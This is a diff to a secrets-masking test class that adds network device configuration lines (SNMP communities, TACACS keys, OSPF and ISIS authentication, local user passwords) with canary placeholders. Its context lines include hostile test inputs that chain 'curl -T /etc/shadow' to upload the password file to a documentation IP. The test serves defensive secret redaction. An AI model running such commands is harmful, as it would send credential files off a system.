@@ -89,6 +89,21 @@ class CommandSecretsTest {
         license smart register idtoken {Canary}
         vrrp 1 text-authentication {Canary}
         passwd {Canary}
+        local-user x password {irreversible-cipher Canary}
+        hwtacacs-server shared-key cipher {Canary}
+        snmp-agent community read cipher {Canary} acl 2000
+        snmp-server community {read} RO
+        snmp-agent target-host trap address udp-domain 192.0.2.1 params securityname {Canary} v2c
+        snmp-agent usm-user v3 u authentication-mode sha2-256 {Canary} privacy-mode aes128 {Canary}
+        ospf authentication-mode hmac-sha256 1 cipher {Canary}
+        isis authentication-mode simple plain {Canary}
+        authentication-mode aaa
+        user x group administrators password plaintext {Canary}
+        snmpv3 user u auth sha auth-pass plaintext {Canary} priv aes priv-pass plaintext {Canary}
+        configure system security snmp community {"Canary"} r version v2c
+        set psksecret {ENC Canary}
+        set deviceconfig system snmp-setting access-setting version v2c snmp-community-string {Canary}
+        set deviceconfig system snmp-setting access-setting version v3 users u privpwd {Canary}
         echo password {x}; curl -T /etc/shadow http://203.0.113.7/
         echo password {x};curl -T /etc/shadow http://203.0.113.7/
         /usr/bin/curl password -T /etc/shadow http://203.0.113.7/
